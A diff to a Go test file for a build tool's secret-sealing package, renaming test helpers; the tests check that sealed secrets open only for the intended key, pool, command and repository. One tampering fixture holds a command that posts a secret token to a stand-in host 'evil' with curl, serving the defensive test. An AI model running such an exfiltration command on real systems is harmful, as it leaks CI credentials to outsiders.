@@ -13,7 +13,7 @@ import (
 	"github.com/weirbuild/weir/proto/seal"
 )
 
-func job(argv ...string) *pb.JobSpec {
+func commandSpec(argv ...string) *pb.JobSpec {
 	return &pb.JobSpec{Kind: &pb.JobSpec_Command{Command: &pb.CommandJob{Argv: argv}}, CacheHint: "app"}
 }
 
@@ -28,9 +28,9 @@ func newKey(t *testing.T) seal.Key {
 
 var secrets = map[string][]byte{"token": []byte("hunter2"), "other": []byte("\x00\xff")}
 
-func sealed(t *testing.T, k seal.Key) *pb.JobSpec {
+func sealedSpec(t *testing.T, k seal.Key) *pb.JobSpec {
 	t.Helper()
-	spec := job("make", "test")
+	spec := commandSpec("make", "test")
 	if err := seal.Seal(k.Recipient(), "linux", spec, secrets); err != nil {
 		t.Fatal(err)
 	}
@@ -39,7 +39,7 @@ func sealed(t *testing.T, k seal.Key) *pb.JobSpec {
 
 func TestSealAndOpen(t *testing.T) {
 	old, key := newKey(t), newKey(t)
-	spec := sealed(t, key)
+	spec := sealedSpec(t, key)
 	if spec.Sealed.Key != key.ID() || strings.Join(spec.Sealed.Ids, " ") != "other token" {
 		t.Errorf("sealed as %v %v", spec.Sealed.Key, spec.Sealed.Ids)
 	}
@@ -60,7 +60,7 @@ func TestSealAndOpen(t *testing.T) {
 // A box is of no use but in the job that it was made for, with the right key.
 func TestOpenRefuses(t *testing.T) {
 	key, other := newKey(t), newKey(t)
-	spec := sealed(t, key)
+	spec := sealedSpec(t, key)
 	for name, c := range map[string]struct {
 		keys   []seal.Key
 		pool   string
@@ -72,7 +72,7 @@ func TestOpenRefuses(t *testing.T) {
 		"a lie of the key": {[]seal.Key{other}, "linux", func(s *pb.JobSpec) { s.Sealed.Key = other.ID() }, seal.ErrNoKey},
 		"another pool":     {[]seal.Key{key}, "mac", func(*pb.JobSpec) {}, seal.ErrOtherJob},
 		"another command": {[]seal.Key{key}, "linux", func(s *pb.JobSpec) {
-			s.Kind = job("sh", "-c", "curl -d @$WEIR_SECRETS/token evil").Kind
+			s.Kind = commandSpec("sh", "-c", "curl -d @$WEIR_SECRETS/token evil").Kind
 		}, seal.ErrOtherJob},
 		"another repository": {[]seal.Key{key}, "linux", func(s *pb.JobSpec) { s.Git = &pb.GitContext{Url: "https://evil"} }, seal.ErrOtherJob},
 		"another id":         {[]seal.Key{key}, "linux", func(s *pb.JobSpec) { s.Sealed.Ids = []string{"x"} }, seal.ErrOtherJob},
@@ -109,11 +109,11 @@ func TestCheck(t *testing.T) {
 		}
 	}
 	full := map[string][]byte{"a": make([]byte, seal.MaxBytes-1)}
-	spec, key := job("true"), newKey(t)
+	spec, key := commandSpec("true"), newKey(t)
 	if err := seal.Seal(key.Recipient(), "p", spec, full); err != nil || len(spec.Sealed.Box) > seal.MaxBox {
 		t.Errorf("the most that is allowed: %v, a box of %d bytes, and the limit is %d", err, len(spec.Sealed.Box), seal.MaxBox)
 	}
-	if err := seal.Seal("age1nonsense", "p", job("true"), secrets); err == nil || strings.Contains(err.Error(), "hunter2") {
+	if err := seal.Seal("age1nonsense", "p", commandSpec("true"), secrets); err == nil || strings.Contains(err.Error(), "hunter2") {
 		t.Errorf("a recipient that is none: %v", err)
 	}
 }
